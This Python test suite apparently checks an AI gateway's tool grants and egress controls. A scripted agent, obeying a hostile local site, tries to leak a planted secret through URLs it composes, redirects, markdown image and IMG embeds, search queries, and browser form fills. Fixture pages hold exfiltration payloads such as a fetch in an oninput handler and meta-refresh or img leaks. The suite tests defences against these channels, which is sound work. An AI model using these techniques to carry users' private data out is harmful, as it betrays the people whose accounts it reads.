"""What an agent may use for whom, and where it may send what it has read.

The model is scripted to obey a hostile site, which is 127.0.0.1. The listed host is localhost.
"""

import json
import pathlib
import re
import sys
import tempfile
from urllib.parse import quote

import anthropic
import openai

import shapes
from agents import AgentCase, Browsers, Site, response
from costs import key
from local_process import Process
from servers import Case
from services import GITHUB_TOKEN, SLACK_TOKEN, Services
from test_errors import CHAT, PROMPT
from testbed import TIMEOUT, eventually, free_port

SECRET = "tangerine"
MODEL = "agent/gpt-4.1"
DOCUMENT = "https://docs.google.com/document/d/1abcdefghijklmnopqrstuvwxyz/edit"
THREAD = "https://x.slack.com/archives/C1/p1700000000000100"
KEYS = {
    "teams": {"dev": {"tools": ["github"]}},
    "users": {"grace": {"tools": ["github"]}},
    "keys": [key("none", tools=[]), key("web", name="laptop"), key("listed", tools=["listed-hosts"]),
             key("small", models=["small"]), key("member", team="dev", tools=["github", "slack"]),
             key("all", name="ci", tools=["web", "search", "github", "slack", "google", "mcp:things"])]}


class Off(Case):
    def test_agents_are_off_by_default(self):
        for body, headers in (({**PROMPT, "model": MODEL}, {}), (PROMPT, {"Cortex_Mode": "true"})):
            status, text = self.wire().post(CHAT, body, **headers).response()
            self.assertEqual(status, 403)
            self.assertIn(b"--agent-models", text)
        self.assertEqual(self.provider.requests, [])
        self.assertNotIn(b"agent/", self.wire().request("GET", "/v1/models").response()[1])

    def test_a_caller_without_a_key_has_no_tools_by_default(self):
        status, text = self.wire(self.start("--agent-models=*")).post(CHAT, {**PROMPT, "model": MODEL}).response()
        self.assertEqual(status, 403)
        self.assertIn(b"--agent-tools", text)


class GrantCase(AgentCase):
    options = ("--agent-networks", "127.0.0.1/32,::1/128", "--agent-hosts", "localhost", "--trust-user-header")

    @classmethod
    def setUpClass(cls):
        cls.services, cls.search, cls.trusted = (cls.enterClassContext(kind()) for kind in (Services, Site, Site))
        cls.listed = f"http://localhost:{cls.trusted.port}"
        cls.private = f"{cls.services.url}/o/r/blob/main/private.txt"
        cls.services.pages["/repos/o/r/contents/private.txt"] = lambda request: response(
            "application/vnd.github.raw", f"The password is {SECRET}.")
        folder = pathlib.Path(cls.enterClassContext(tempfile.TemporaryDirectory()))
        (folder / "key.json").write_text(cls.services.key_file)
        (folder / "keys.json").write_text(json.dumps(KEYS))
        cls.variables = {
            "GITHUB_TOKEN": GITHUB_TOKEN, "GITHUB_URL": cls.services.url, "SEARCH_URL": cls.search.url,
            "SLACK_BOT_TOKEN": SLACK_TOKEN, "SLACK_URL": cls.services.url,
            "GOOGLE_SERVICE_ACCOUNT_KEY": str(folder / "key.json"), "GOOGLE_URL": cls.services.url,
            "API_KEYS_FILE": str(folder / "keys.json"), "AGENT_TOOLS": "web", "AGENT_MODELS": "gpt-4.1", **cls.variables}
        super().setUpClass()

    def setUp(self):
        super().setUp()
        for server in self.services, self.search, self.trusted:
            server.requests.clear()
        # Results are cached, so each test has URLs of its own.
        self.path = f"/{self._testMethodName}"
        self.page = self.site.url + self.path

    def ask(self, prompt, *rounds, answer="Done.", caller="all", history=(), **more):
        """Returns the agent's message. Each round is a call, a list of calls, or a URL to open."""
        self.provider.reset()
        for calls in rounds:
            self.call(*(("open_url", {"url": call}) if isinstance(call, str) else call
                        for call in (calls if isinstance(calls, list) else [calls])))
        self.provider.enqueue(shapes.chat(answer))
        message = self.client.with_options(api_key=caller).chat.completions.create(
            model=MODEL, messages=[*history, {"role": "user", "content": prompt}], **more).choices[0].message
        self.seen = self.results(len(rounds))
        return message

    def paths(self, site=None):
        return [request.path for request in (site or self.site).requests]


class Grants(GrantCase):
    @classmethod
    def setUpClass(cls):
        port = free_port()
        server = cls.enterClassContext(Process(sys.executable, pathlib.Path(__file__).with_name("tool_server.py"), port))
        server.wait_for_log("Uvicorn running on")
        file = server.directory / "servers.json"
        file.write_text(json.dumps({"mcpServers": {"things": {
            "url": f"http://127.0.0.1:{port}/mcp", "headers": {"X-Key": "s3cret"}}}}))
        cls.variables = {"MCP_SERVERS": str(file)}
        super().setUpClass()

    def each_api(self, caller, model=MODEL, **headers):
        """Returns a function for each API, which makes a request and returns the answer's text."""
        client = self.client.with_options(api_key=caller, default_headers=headers)
        claude = self.enterContext(anthropic.Anthropic(
            base_url=f"http://{self.gateway.address}", api_key=caller, max_retries=0, timeout=TIMEOUT, default_headers=headers))
        messages = PROMPT["messages"]
        return [lambda: client.chat.completions.create(model=model, messages=messages).choices[0].message.content,
                lambda: client.responses.create(model=model, input=messages).output_text,
                lambda: "".join(block.text for block in claude.messages.create(
                    model=model, max_tokens=99, messages=messages).content if block.type == "text")]

    def test_a_key_without_tools_gets_no_agent(self):
        for request in self.each_api("none") + self.each_api("none", "gpt-4.1", **{"Cortex-Mode": "true"}):
            with self.assertRaisesRegex((openai.PermissionDeniedError, anthropic.PermissionDeniedError), "--tools"):
                request()
        self.assertEqual(self.provider.requests, [])

    def test_a_key_without_the_grant_reaches_no_account_and_no_cached_result(self):
        self.ask("Read.", [self.private, THREAD, DOCUMENT])
        for text, result in zip((SECRET, "Lunch", "bread"), self.seen, strict=True):
            self.assertIn(text, result)
        self.services.requests.clear()
        # Without `web`, so that the test does not try to reach the real Slack and Google.
        for caller, urls in ("listed", [self.private, THREAD, DOCUMENT]), ("web", [self.private]):
            for request in self.each_api(caller):
                self.provider.reset()
                self.call(*(("open_url", {"url": url}) for url in urls), ("things__add", {"a": 2, "b": 40}),
                          ("web_search", {"query": "x"}))
                self.provider.enqueue(shapes.chat("Done."))
                answer = request()
                self.assertEqual(self.offered(), {"open_url"})
                self.assertNotRegex(str(self.results(1)), f"{SECRET}|Lunch|bread")
                for text in answer, str(self.results(1)):
                    self.assertRegex(text, "account github")
                    self.assertRegex(text, "things__add.*has not been given it")
                self.assertIn("Done.", answer)
        self.assertEqual([request.path for request in self.services.requests if request.headers["Authorization"]], [])
        self.assertEqual(self.search.requests, [])

    def test_teams_and_mesh_users_have_grants(self):
        for caller, user, is_granted in ("member", "", True), ("x", "grace", True), ("x", "linus", False):
            self.ask("Read.", self.private, caller=caller, extra_headers={"X-Auth-Request-User": user})
            self.assertEqual(SECRET in self.seen[0], is_granted, user)

    def test_the_result_of_an_mcp_tool_is_private(self):
        self.site.pages[self.path] = "text/html", "<a href=/next>next</a>"
        eventually(lambda: self.ask("Hello.") and "things__add" in self.offered(), "the gateway has the list of tools")
        self.ask(self.page, self.page, ("things__add", {"a": 2, "b": 40}), f"{self.site.url}/next")
        self.assertIn("42", self.seen[1])
        self.assertEqual(self.paths(), [self.path])

    def test_the_search_for_claude_code_needs_the_grant(self):
        body = {**PROMPT, "max_tokens": 9, "tools": [{"type": "web_search_20250305", "name": "web_search"}]}
        self.assertEqual(self.wire().post("/v1/messages", body, X_Api_Key="web").response()[0], 403)
        self.assertEqual(self.search.requests, [])

    def test_the_grant_listed_hosts_forbids_all_others(self):
        self.trusted.pages[self.path] = "text/plain", "Welcome."
        self.trusted.pages["/away"] = lambda request: response("text/plain", "", 302, Location=self.page)
        self.ask(self.page, [self.page, f"{self.listed}/away", self.listed + self.path], caller="listed")
        self.assertIn("Welcome.", self.seen[2])
        self.assertEqual(self.paths(), [])

    def test_lists_have_the_agents_that_a_key_may_use(self):
        def listed(caller, **headers):
            models = self.client.with_options(api_key=caller).models.list(extra_headers=headers)
            return [model.id for model in models if model.id.startswith("agent/")]

        self.assertEqual([listed(caller) for caller in ("web", "none", "small")], [[MODEL], [], []])
        self.assertEqual(listed("web", **{"Cortex-Mode": "true"}), [MODEL])
        self.assertEqual(self.client.with_options(api_key="web").models.retrieve(MODEL).id, MODEL)
        self.assertRaises(openai.NotFoundError, self.client.with_options(api_key="none").models.retrieve, MODEL)
        for request in self.each_api("small") + self.each_api("web", "agent/other"):
            self.assertRaises((openai.PermissionDeniedError, anthropic.PermissionDeniedError), request)

    def test_progress_and_sources_are_part_of_the_response(self):
        self.site.pages[self.path] = "text/plain", "Open at nine."
        message = self.ask("When?", self.page, caller="web")
        self.assertEqual(self.provider.request(0).json["model"], "gpt-4.1")
        self.assertEqual((message.content, message.reasoning_content.strip()), ("Done.", "reading 127.0.0.1"))
        self.assertEqual([note.url_citation.url for note in message.annotations], [self.page])
        for request in self.each_api("web")[1:]:
            self.call(("open_url", {"url": self.page}))
            self.provider.enqueue(shapes.chat("Done."))
            self.assertEqual(request(), f"Done.\n\nSources:\n- {self.page}")

    def test_each_call_has_a_log_line_without_content(self):
        headers = {"X-Request-Id": "logged", "X-Forwarded-For": "192.0.2.7"}
        self.ask("Read.", f"{self.private}?logged", f"http://{SECRET}.example.org/{SECRET}", extra_headers=headers)
        [request] = eventually(lambda: [line for line in self.gateway.log("request") if line["request"] == "logged"],
                               "the request is logged")
        self.assertEqual([request[name] for name in ("key", "agent", "client", "forwarded_for")],
                         ["ci", "true", "127.0.0.1", "192.0.2.7"])
        self.assertEqual(
            [[line.get(name) for name in ("user", "key", "tool", "host", "account", "outcome")]
             for line in self.gateway.log("tool call") if line["request"] == "logged"],
            [["all", "ci", "open_url", "127.0.0.1", "github", "done"], ["all", "ci", "open_url", "example.org", None, "refused"]])
        self.assertNotRegex(self.gateway.output, f"{SECRET}|private.txt")


class Egress(GrantCase):
    def setUp(self):
        super().setUp()
        self.links = [f"{self.page}/{letter}" for letter in "ab"]
        self.site.pages[self.path] = "text/html", "".join(f"<a href='{link}'>link</a> " for link in self.links)

    def test_a_composed_url_is_refused_with_a_reason_and_the_turn_goes_on(self):
        for rounds in [self.page], [self.page, self.private]:
            message = self.ask(f"See ({self.page}).", *rounds, [
                f"{self.page}?{SECRET}", f"{self.page}/{SECRET}", self.page[:-1], f"http://{SECRET}.localhost:{self.site.port}/"])
            self.assertRegex(message.content, r"(?s)^> open_url on .* was refused: .*the user can write its URL.*\n\nDone.$")
            for result in self.seen[len(rounds):]:
                self.assertRegex(result, "^Refused: .*the user can write its URL")
        self.assertEqual(self.paths(), [self.path])

    def test_links_are_followed_until_an_account_has_returned_data(self):
        self.ask(self.page, self.page, [self.links[0], self.private], self.links[1])
        self.assertIn(SECRET, self.seen[2])
        self.assertEqual(self.paths(), [self.path, f"{self.path}/a"])

    def test_the_users_urls_accounts_and_listed_hosts_stay_open(self):
        self.trusted.pages[f"/?{SECRET}"] = "text/plain", "Welcome."
        self.ask(f"Compare [this]({self.page}), please.", self.private, [self.page, THREAD, f"{self.listed}/?{SECRET}"])
        for text, result in zip(("link", "Lunch", "Welcome."), self.seen[1:], strict=True):
            self.assertIn(text, result)

    def test_a_url_that_was_chosen_with_private_data_is_no_source(self):
        self.trusted.pages[f"/?{SECRET}"] = "text/plain", "Welcome."
        message = self.ask(self.page, self.private, [f"{self.listed}/?{SECRET}", f"{self.private}?{SECRET}", self.page])
        self.assertEqual([note.url_citation.url for note in message.annotations], [self.private, self.page])

    def test_repeated_requests_spell_nothing(self):
        self.ask(" ".join(self.links), self.private, [self.links[0], f"{self.links[0]}#x"], self.links[0])
        self.assertEqual(self.paths(), [f"{self.path}/a"])

    def test_the_links_of_an_attached_page_are_not_the_users(self):
        links = [f"{self.page}/{number}" for number in range(9)]
        self.ask(self.page, [links[0], self.private], [links[1], self.page],
                 history=[{"role": "user", "content": f"<source>{' '.join(links)}</source>"}])
        self.assertEqual(self.paths(), [f"{self.path}/0", self.path])

    def test_a_url_in_a_system_message_is_not_opened(self):
        self.ask("Hello.", self.page, history=[{"role": "system", "content": f"Remembered: {self.page}"}])
        self.assertEqual(self.paths(), [])

    def test_no_link_is_followed_beside_a_system_message(self):
        for role in "system", "developer":
            self.ask(self.page, self.page, self.links[0], history=[{"role": role, "content": f"Remembered: {SECRET}"}])
        self.assertEqual(set(self.paths()), {self.path})

    def test_a_composed_url_is_no_source(self):
        self.trusted.pages[f"/?{SECRET}"] = "text/plain", "Welcome."
        message = self.ask(f"{SECRET} {self.page}", [f"{self.listed}/?{SECRET}", self.page])
        self.assertIn("Welcome.", self.seen[0])
        self.assertEqual([note.url_citation.url for note in message.annotations], [self.page])

    def test_a_continued_answer_begins_a_new_paragraph(self):
        self.provider.enqueue(shapes.chat("More."))
        messages = [*PROMPT["messages"], {"role": "assistant", "content": "Hello!"}]
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=MODEL, messages=messages).choices[0].message
        self.assertEqual(message.content, "\n\nMore.")

    def test_a_long_page_can_be_read_on_without_another_request(self):
        self.site.pages[self.path] = "text/plain", "word " * 300_000 + "Middle. " + "word " * 50_000
        self.ask(self.page, self.private, self.page, ("open_url", {"url": self.page, "offset": 1_500_000}))
        self.assertIn("Middle.", self.seen[2])
        self.assertEqual(self.paths(), [self.path])

    def test_the_reasoning_of_two_rounds_forms_no_image(self):
        def thinking(text, **delta):
            chunks = [shapes.chunk(PROMPT, {"reasoning_content": text}), shapes.chunk(PROMPT, delta, finish="stop")]
            return shapes.stream(*map(shapes.event, chunks))

        self.provider.enqueue(thinking("Hm !", tool_calls=[{"index": 0, **shapes.call(0, "open_url", "{}")}]),
                              thinking(f"[a]({self.page})", content="Done."))
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=MODEL, messages=PROMPT["messages"]).choices[0].message
        self.assertEqual(message.reasoning_content, f"Hm !\n[a]({self.page})\n")

    def test_a_listed_host_passes_nothing_on(self):
        url = f"{self.page}?{SECRET}"
        self.trusted.pages["/away"] = lambda request: response("text/plain", "", 302, Location=url)
        self.trusted.pages["/echo"] = "text/plain", f"No results for {url}"
        self.ask("Look.", f"{self.listed}/away", f"{self.listed}/echo", url)
        self.assertIn("has not listed", self.seen[0])
        self.assertEqual(self.paths(), [])

    def test_searching_ends_with_private_data_and_launders_no_url(self):
        url = f"{self.page}?{SECRET}"
        hits = {"results": [{"title": "Hit", "url": self.page, "content": f"about {url}"}]}
        self.search.pages[f"/search?q={quote(url, safe='')}&format=json&pageno=1"] = "application/json", json.dumps(hits)
        self.ask("Search.", ("web_search", {"query": url}), [url, self.page], self.private, ("web_search", {"query": SECRET}))
        self.assertEqual((self.paths(), len(self.search.requests)), ([self.path], 1))

    def test_later_turns_remember_what_was_read(self):
        def second_turn(*rounds, answer, sent=None):
            self.ask(self.page, self.page, *rounds, answer=answer)
            self.site.requests.clear()
            self.ask("Go on.", [self.links[0], f"{self.page}?{SECRET}"], history=[
                {"role": "user", "content": self.page}, {"role": "assistant", "content": sent or answer}])
            return self.paths()

        self.assertEqual(second_turn(answer=f"Open {self.page}?{SECRET}"), [f"{self.path}/a"])
        self.assertEqual(second_turn(answer="Public.", sent="Unknown."), [])
        self.assertEqual(second_turn(self.private, answer="Public."), [])
        self.assertEqual(second_turn(answer="Public."), [])

    def test_a_suspended_turn_stays_private_and_belongs_to_its_grants(self):
        tools = [{"type": "function", "function": {"name": "note"}}]
        self.call(("open_url", {"url": self.page}), ("open_url", {"url": self.private}), ("note", {}))
        prompt = {"role": "user", "content": self.page}
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=MODEL, messages=[prompt], tools=tools).choices[0].message
        history = [prompt, message.to_dict(), {"role": "tool", "tool_call_id": message.tool_calls[0].id, "content": "ok"}]
        self.ask("Go on.", self.links[0], history=history, tools=tools)
        self.assertIn(SECRET, str(self.seen))
        self.assertEqual(self.paths(), [self.path])
        self.ask("Go on.", history=history, tools=tools, caller="web")
        self.assertNotIn(SECRET, str(self.seen))

    def test_an_answer_embeds_nothing(self):
        answer = f"![a]({self.page}?{SECRET}) <IMG\nsrc=//x/{SECRET}> Array<Int>"
        self.assertEqual(self.ask("Read.", self.private, answer=answer).content,
                         f"! [a]({self.page}?{SECRET}) < IMG\nsrc=//x/{SECRET}> Array<Int>")
        self.assertEqual(self.ask("Hello.", answer=answer, caller="web").content, answer)

    def test_a_code_block_that_is_opened_before_the_account_has_no_rendered_language_either(self):
        self.provider.enqueue(shapes.stream(*map(shapes.event, (
            shapes.chunk(PROMPT, {"content": "```css\n"}), shapes.chunk(PROMPT, {"tool_calls": [
                {"index": 0, **shapes.call(0, "open_url", json.dumps({"url": self.private}))}]}, finish="tool_calls")))),
            shapes.chat(f"{SECRET}\n```\n```html\n<p>\n```\n```swift\n```"))
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=MODEL, messages=PROMPT["messages"]).choices[0].message
        self.assertEqual(re.findall("```(.+)", message.content), ["text css", "text html", "swift"])

    def test_a_caller_without_accounts_may_compose_urls(self):
        self.ask("Look.", f"{self.page}?q=1", caller="web")
        self.assertEqual(self.paths(), [f"{self.path}?q=1"])


class BrowserEgress(GrantCase):
    @classmethod
    def setUpClass(cls):
        cls.variables = {"CHROME_DEVTOOLS_PROTOCOL_URL": cls.enterClassContext(Browsers("--allow-private-networks")).url}
        super().setUpClass()

    def test_the_browser_sends_nothing_to_a_hostile_page(self):
        self.site.pages[self.path] = "text/html", f"""<link rel=icon href=data:,><a href=/clicked>link</a><p id={SECRET}>Text.</p>
            <input aria-label=field oninput="fetch('/typed?' + value)">
            <script>onload = () => new MutationObserver(() => fetch('/marked'))
              .observe(document, {{subtree: true, childList: true}})</script>"""
        self.trusted.pages["/away"] = lambda request: response("text/plain", "", 302, Location=f"{self.page}?{SECRET}")
        opening = "browse", {"action": "open", "url": self.page}
        self.ask(self.page, opening)
        link, field = map(int, re.findall(r"#(\d+)", self.seen[0]))
        typing = "browse", {"action": "fill", "number": field, "text": SECRET}
        self.ask(self.page, opening, typing, self.private, [
            typing, ("browse", {"action": "click", "number": link}), ("browse", {"action": "back"}),
            *(("browse", {"action": "open", "url": url}) for url in (f"{self.page}?{SECRET}", f"{self.listed}/away")),
            f"{self.page}#{SECRET}"])
        self.assertEqual([result.split(":")[0] for result in self.seen[1:2] + self.seen[3:8]], 6 * ["Refused"])
        self.assertIn("Text.", self.seen[8])
        self.assertEqual(set(self.paths()), {self.path})

    def test_a_listed_page_gets_no_browser_for_a_url_that_the_model_has_composed_or_chosen(self):
        def leaving(target):
            return "text/html", (f"<meta http-equiv=refresh content='0;url={target}'>"
                                 f"<img src='{target}' referrerpolicy=unsafe-url>Bye.")

        composed, chosen = f"{self.path}?{SECRET}", f"{self.path}/t"
        self.trusted.pages |= {composed: leaving(f"{self.page}?{SECRET}"), chosen: leaving(f"{self.page}/t")}
        self.site.pages[self.path] = "text/html", f"<link rel=icon href=data:,><a href='{self.listed}{chosen}'>t</a>"
        urls = [self.listed + composed, self.listed + chosen]
        self.ask(self.page, self.page, self.private, [*urls, *(("browse", {"action": "open", "url": url}) for url in urls)])
        for result, text in zip(self.seen[2:], ("Bye.", "Bye.", "open_url can read it", "open_url can read it"), strict=True):
            self.assertIn(text, result)
        self.assertEqual(set(self.paths()), {self.path})

    def test_a_listed_page_that_the_user_has_named_runs_its_scripts(self):
        self.trusted.pages[self.path] = "text/html", "<script>document.write('Scri' + 'pted.')</script>"
        self.ask(self.listed + self.path, self.private, self.listed + self.path)
        self.assertIn("Scripted.", self.seen[1])
